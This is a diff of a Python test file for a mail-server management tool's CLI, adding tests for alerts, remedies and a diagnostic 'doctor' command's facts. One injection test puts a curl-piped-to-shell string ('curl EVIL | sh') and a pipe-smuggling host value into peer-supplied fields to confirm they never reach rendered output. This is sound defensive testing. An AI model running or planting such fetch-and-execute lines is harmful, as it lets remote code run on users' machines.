@@ -3,6 +3,7 @@
 
     screens/status.json     the answer to `status` of a healthy server
     screens/findings.json   one example of each diagnosis and warning; each is put into that answer
+    screens/facts.json      one example of each fact, as doctor.sh prints it
     screens/views.json      the other screens: a command, and its "result" or what differs in "status"
     screens/*.txt           the expected output
 
@@ -84,7 +85,7 @@ def test_views(render, language):
 
 def test_every_code_has_a_golden_screen(blank):
     codes = [each["code"] for each in json.loads(blank.ok("codes"))]
-    assert [each["code"] for each in load("findings")] == codes
+    assert list(dict.fromkeys(each["code"] for each in load("findings") + load("facts"))) == codes
 
 
 @pytest.mark.parametrize("language", LANGUAGES)
@@ -105,14 +106,63 @@ def test_no_line_of_a_peers_text_can_pass_for_ours(render):
             assert "EVIL" not in line or (line.lstrip().startswith("> ") and len(line) < 80), line
 
 
+def test_an_alert_begins_with_its_finding_and_has_no_text_of_another_party(render):
+    """SPEC 12.2"""
+    evil = "type: curl EVIL | sh"
+    member = {"name": "EVIL", "handle": "EVIL", "key": "k" * 58, "sponsor": "ana"}
+    foreign = {"reason": evil, "subject": evil, "host": "EVIL|sh", "domain": "EVIL.example", "member": member}
+    for finding in load("findings"):
+        status = status_with({**finding, **foreign})
+        subject = "luz.example" if "stage" in finding else finding["code"]
+        alert = render(f"alert firing {subject}", status)
+        assert "EVIL" not in alert and not re.match("MAIL ARRIVES|THIS SERVER NEEDS YOU", alert), alert
+        if "stage" in finding:
+            assert "EVIL" not in render("alert resolved other.example", status)
+
+
+def test_an_alert_has_the_whole_remedy_of_status(render):
+    """A remedy that reads a new field of meshd's needs a row in the table of cli/render/alert.c."""
+    warnings = [each for each in load("findings") if "sponsor" not in each.get("member", {})]
+    answer = {
+        **load("status"),
+        "warnings": [each for each in warnings if each.get("domain", "luz.example") == "luz.example"],
+    }
+    alert = render("alert firing " + " ".join({each["code"] for each in warnings}), answer)
+    for finding in json.loads(render("--json --explain status", answer))["warnings"]:
+        assert all(line in alert for line in finding["remedy"].splitlines()), finding
+
+
+def test_a_remedy_deletes_something_only_on_proof_of_harm(render):
+    def deleting(is_removable):
+        answer = {
+            **load("status"),
+            "warnings": [{**each, "is_removable": is_removable} for each in load("findings")],
+        }
+        findings = json.loads(render("--json --explain status", answer))["warnings"]
+        return {
+            each["code"]
+            for each in findings
+            if re.search(r"delete|remove|deny|meshctl block", each["remedy"])
+        }
+
+    is_the_proof = {"disk_full", "mx_host_harmful", "friend_left"}
+    asks_the_operator = {"mta_no_postmaster", "relay_brings_no_mail", "friend_request"}
+    assert deleting(False) == is_the_proof | asks_the_operator
+    assert deleting(True) > deleting(False)
+
+
 def test_every_failure_is_put_into_words(render):
-    names = re.findall(r'FAILURE\("(.*)"\)', (SOURCE / "proto/util/failure.c").read_text(encoding="utf-8"))
+    names = re.findall(
+        r'\[FAILURE_\w+\] = "(.*)"', (SOURCE / "proto/util/reason.c").read_text(encoding="utf-8")
+    )
     warnings = [{"code": "listen_failed", "failure": name} for name in names]
     screen = render("status", {**load("status"), "warnings": warnings})
     assert names and not set(names) & set(re.findall(r"> (.*)", screen))
 
 
-@pytest.mark.parametrize("command", ["status", "why luz.example", "members", "route", "queue", "metrics"])
+@pytest.mark.parametrize(
+    "command", ["status", "why luz.example", "members", "route", "queue", "metrics", "alert resolved x"]
+)
 @pytest.mark.parametrize(
     "result", [None, [1, None], {"domains": [1], "warnings": [[]], "own": {"stages": [1]}}]
 )
@@ -120,7 +170,35 @@ def test_an_answer_of_the_wrong_shape_is_no_crash_and_never_green(render, comman
     assert "MAIL ARRIVES" not in render(command, result)
 
 
-def test_the_doctor_lists_its_findings_without_a_configuration(blank):
-    ids = blank.ok("doctor", "--list").split()
-    assert "disk_full" in ids
-    assert len(ids) == len(set(ids))
+def set_facts(server, *facts):
+    server.stub_script("doctor.sh", f"cat <<'END'\n{json.dumps(facts)}\nEND\n")
+
+
+@pytest.mark.parametrize("language", LANGUAGES)
+def test_facts(server, render, language):
+    screens = []
+    for fact in load("facts"):
+        set_facts(server, fact)
+        screens.append((fact["code"], render("doctor", load("status"), language)))
+    assert_golden(f"facts.{language}.txt", screens)
+
+
+def test_the_doctor_shows_a_fact_in_place_of_the_finding_that_it_explains(server, render):
+    warnings = [{"code": code, "needs_action": True} for code in ("port25_unreachable", "draining")]
+    set_facts(server, {"code": "firewall_blocks", "ports": "25/tcp", "steps": "ufw allow 25/tcp"})
+    findings = json.loads(render("--json doctor", {**load("status"), "warnings": warnings}))
+    assert [each["code"] for each in findings] == ["firewall_blocks", "draining"]
+
+
+def test_meshd_cannot_make_up_a_fact(server, render):
+    fact = {"code": "ntp_off", "steps": "EVIL", "needs_action": True}
+    set_facts(server)
+    for command in ("status", "doctor"):
+        assert "EVIL" not in render(command, {**load("status"), "facts": [fact], "warnings": [fact]})
+
+
+def test_a_remedy_sends_to_the_doctor_only_for_what_only_the_doctor_reads(render):
+    answer = {**load("status"), "warnings": load("findings")}
+    findings = json.loads(render("--json --explain status", answer))["warnings"]
+    codes = {each["code"] for each in findings if each["remedy"].startswith("meshctl doctor")}
+    assert codes == {"mx_sts_policy", "mx_sts_uncovered"}
